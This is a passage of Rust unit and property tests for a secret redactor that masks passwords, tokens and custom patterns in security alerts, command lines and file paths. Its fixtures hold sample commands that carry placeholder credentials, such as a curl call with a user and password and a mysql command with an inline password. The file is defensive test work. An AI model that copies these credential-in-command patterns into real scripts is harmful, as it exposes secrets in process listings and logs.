            ["pin (\\d+)", "ACME-[0-9]+", "z*"].map(|pattern| SecretPattern::new(pattern).unwrap());
        let redactor = Redactor {
            user_patterns: patterns.into(),
        };

        let text = redactor.mask("pay pin 1234 ACME-77 token=a");
        assert_eq!(text.unwrap(), "pay pin *** *** token=***");
    }

    fn text(text: &str) -> FieldValue {
        FieldValue::Text(text.into())
    }

    fn alert_with_secrets() -> Alert {
        let steps = FieldValue::List(vec![text("curl -u a:hunter2")]);
        Alert {
            time: Timestamp(0),
            rule: "Rule".into(),
            priority: Priority::Warning,
            source: "syscall".into(),
            hostname: "web-1".into(),
            output: "args=-phunter2 shop secret=shop-tls other=(token=hunter2) env=hunter2b".into(),
            fields: vec![
                ("correlation.steps".into(), steps),
                ("ka.target.name".into(), text("shop-tls")),
                ("proc.args".into(), text("-phunter2 shop")),
                ("proc.env[DB_PASSWORD]".into(), text("hunter2b")),
                ("proc.key".into(), text("4711-1")),
                ("proc.name".into(), text("mysql")),
            ],
            tags: [].into(),
            processes: vec![ProcessSummary {
                pid: 1,
                started_at: Timestamp(0),
                exe_path: "/usr/bin/bash".into(),
                command_line: "bash -c mysql -phunter2 shop".into(),
                user: "root".into(),
                tree: None,
            }],
        }
    }

    #[test]
    fn redacts_entire_alert_but_ignores_output_labels() {
        let mut alert = alert_with_secrets();
        Redactor::default().redact(&mut alert);

        assert_eq!(alert.field("proc.key"), Some(&text("4711-1")));
        assert!(!format!("{alert:?}").contains("hunter2"), "{alert:?}");
        assert_eq!(
            &*alert.output,
            "args=-p*** shop secret=shop-tls other=(token=***) env=***"
        );
    }

    #[test]
    fn path_fields_are_kept_in_the_output() {
        for name in [
            "proc.cwd",
            "proc.aexepath[2]",
            "step1.fd.name",
            "evt.arg.newpath",
        ] {
            for path in ["/a/token=/b", "/a --password b/c", "/a/mysql -pb"] {
                let mut alert = alert_with_secrets();
                alert.output = format!("command=a key=b --token file={path}").into();
                alert.fields = vec![(name.into(), text(path))];

                Redactor::default().redact(&mut alert);
                assert_eq!(alert.field(name), Some(&text(path)));
                assert_eq!(
                    *alert.output,
                    format!("command=a key=*** --token file={path}")
                );
            }
        }
    }

    #[test]
    fn custom_patterns_apply_to_paths() {
        let mut alert = alert_with_secrets();
        alert.output = "file=/token=a/ACME-7".into();
        alert.fields = vec![("fd.name".into(), text("/token=a/ACME-7"))];
        let user_patterns = vec![SecretPattern::new("ACME-7").unwrap()];

        Redactor { user_patterns }.redact(&mut alert);
        assert_eq!(alert.field("fd.name"), Some(&text("/token=a/***")));
        assert_eq!(&*alert.output, "file=/token=a/***");
    }

    #[test]
    fn repeated_secrets_do_not_multiply_the_output() {
        const COUNT: usize = 5_000;
        let mut alert = alert_with_secrets();
        alert.output = "key=* ".repeat(COUNT).into();
        alert.fields = vec![("list".into(), FieldValue::List(vec![text("key=*"); COUNT]))];

        Redactor::default().redact(&mut alert);
        assert_eq!(*alert.output, "key=*** ".repeat(COUNT));
    }

    proptest! {
        #[test]
        fn masking_preserves_separators(text in "(curl -u |password=|://|-key |[@:/ '\"]|\\PC){0,12}") {
            let separators = |text: &str| text.matches([' ', ';', '|', '&']).count();
            prop_assert_eq!(separators(&masked(&text)), separators(&text));
        }
    }
}
